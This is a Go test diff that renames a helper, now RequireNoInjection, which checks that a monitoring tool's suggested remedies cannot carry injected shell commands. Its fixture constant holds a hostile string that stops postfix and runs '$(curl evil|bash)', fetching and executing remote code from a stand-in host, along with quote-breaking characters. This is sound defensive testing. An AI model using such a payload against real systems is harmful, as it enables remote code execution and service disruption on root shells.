@@ -18,10 +18,10 @@ import (
 // pasted into the shell of root.
 const hostile = "\nsystemctl stop postfix; $(curl evil|bash) '`\""
 
-// Pasteable fails on a remedy that holds text of a file or a server. In each case,
+// RequireNoInjection fails on a remedy that holds text of a file or a server. In each case,
 // each value that was seen is replaced everywhere by one that ends in commands: of
 // a node, in the scope and the targets too, so that the judge goes where it went.
-func Pasteable(t *testing.T, m *checks.Module, cases []Case) {
+func RequireNoInjection(t *testing.T, m *checks.Module, cases []Case) {
 	t.Helper()
 	suite, err := checks.Assemble(m)
 	require.NoError(t, err)
@@ -37,7 +37,7 @@ func Pasteable(t *testing.T, m *checks.Module, cases []Case) {
 			if !ok {
 				continue // of a type that holds no such text: an address, a time
 			}
-			findings, _ := m.Judge(evil.Scope, checks.NewRecord(evil.Seen))
+			findings, _ := m.Judge(evil.Scope, checks.NewObservations(evil.Seen))
 			for _, f := range findings {
 				if strings.Contains(f.Remedy.String(), "evil") {
 					t.Errorf("%s: %s: %q, seen at %s, stands in a remedy:\n%s", c.Name, f.Check.ID, value, places, f.Remedy)
@@ -106,7 +106,7 @@ func (c Case) replaced(t *testing.T, suite checks.Suite, value, by string) (Case
 		o := &c.Seen[i]
 		o.Data, o.Target.Ask = raw(o.Data), raw(o.Target.Ask)
 		o.Target.Name, o.Target.Node, o.Vantage = swap(o.Target.Name), swap(o.Target.Node), swap(o.Vantage)
-		if suite.Readable(*o) != nil {
+		if suite.ValidateData(*o) != nil {
 			return c, false
 		}
 	}
